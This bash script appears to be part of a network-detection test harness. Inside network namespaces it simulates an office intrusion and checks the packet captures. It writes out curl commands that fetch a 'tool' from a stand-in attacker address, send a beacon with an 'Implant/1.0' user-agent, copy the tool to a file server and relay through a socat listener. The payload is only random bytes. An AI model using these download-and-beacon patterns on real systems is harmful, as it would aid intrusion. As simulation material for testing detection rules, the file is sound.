# shellcheck shell=bash
# An intrusion into the office of office.sh, with real programs. Of its four steps, dev/analyzers/intrusion.rules knows one.
# Callers have loaded process.sh, office.sh and conversation.sh.

ATTACKER=203.0.113.66 ATTACKER_NAME=cdn-update.example
# FILTER|WHAT THE DESK DOES. Its action is the function intrusion_step_NUMBER.
INTRUSION=(
  "host $ATTACKER and udp port 53|looks up $ATTACKER_NAME"
  "host $ATTACKER and tcp port 8080|downloads a tool from there"
  "host $ATTACKER and tcp port 80|reports to the attacker"
  "host $FILES and tcp port 9000|copies the tool to the file server"
)

intrusion_step_1() { in_office desk busybox nslookup -type=a "$ATTACKER_NAME" "$ATTACKER" >/dev/null; }
intrusion_step_2() { in_office desk curl -fsS --noproxy '*' -o "$S/tool" "http://$ATTACKER:8080/tool"; }
intrusion_step_3() {
  in_office desk curl -fsS --noproxy '*' -o /dev/null --user-agent Implant/1.0 --header Accept: \
    --resolve "$ATTACKER_NAME:80:$ATTACKER" "http://$ATTACKER_NAME/gate?id=desk-11"
}
intrusion_step_4() { office_transfer "$S/tool" 9000; }

# attacker_up: the attacker's servers. The web server of the office routes to them.
attacker_up() {
  local port
  in_office web ip address add "$ATTACKER/32" dev lo
  in_office desk ip route add "$ATTACKER" via "$WEB"
  mkdir -p "$S/attacker"
  head -c 9000 /dev/urandom >"$S/attacker/tool"
  echo "copy the tool to $FILES" >"$S/attacker/gate"
  office_program attacker-dns web dnsmasq --keep-in-foreground --conf-file=/dev/null \
    --pid-file= --user=root --no-resolv --no-hosts --listen-address="$ATTACKER" --bind-interfaces --address="/$ATTACKER_NAME/$ATTACKER"
  for port in 80 8080; do
    office_program "attacker-$port" web busybox httpd -f -p "$ATTACKER:$port" -h "$S/attacker"
  done
  for port in 53 80 8080; do
    wait_for 10 "the attacker's port $port" '' attacker_listens "$port"
  done
}
attacker_listens() { [ -n "$(in_office web ss -Hltn src "$ATTACKER:$1")" ]; }
attacker_down() { local name; for name in dns 80 8080 relay; do stop_process "office-attacker-$name"; done; }

# play_intrusion: tcpdump records it at the desk.
play_intrusion() {
  local number
  spawn sender-tcpdump nsenter --net="/run/netns/$(office_ns desk)" tcpdump -i eth0 --immediate-mode -U -w "$S/sender.pcap" \
    "host $ATTACKER or host $FILES"
  wait_for 10 "tcpdump at the desk, for the proof" sender-tcpdump test -s "$S/sender.pcap"
  for number in "${!INTRUSION[@]}"; do
    sleep 1
    "intrusion_step_$((number + 1))"
    echo "  $(date +%T)  step $((number + 1)): the desk ${INTRUSION[number]#*|}"
  done
}

# play_second_victim: the file server runs the tool, which reports through the desk. No rule knows that yet.
play_second_victim() {
  office_program attacker-relay desk socat -u "TCP-LISTEN:4444,bind=$DESK" OPEN:/dev/null
  wait_for 10 "the attacker's relay on the desk" office-attacker-relay listening desk 4444
  echo 'RELAY ready files-22' | in_office files socat -u - "TCP:$DESK:4444"
}

# holds_intrusion CAPTURE: fails unless it has every frame of each step, as the desk itself saw it.
holds_intrusion() {
  local number filter
  stop_reference sender-tcpdump
  for number in "${!INTRUSION[@]}"; do
    filter=${INTRUSION[number]%|*}
    tcpdump -r - -w - "$filter" <"$1" >"$S/step.pcap" 2>/dev/null
    same_conversation "$S/sender.pcap" "$S/step.pcap" "$filter" "$DESK" >/dev/null || die "the file lacks step $((number + 1))"
    printf '  step %d: %-35s %2d packets, equal to those at the desk byte for byte\n' $((number + 1)) "${INTRUSION[number]#*|}" \
      "$(count_frames "$S/step.pcap")"
  done
}
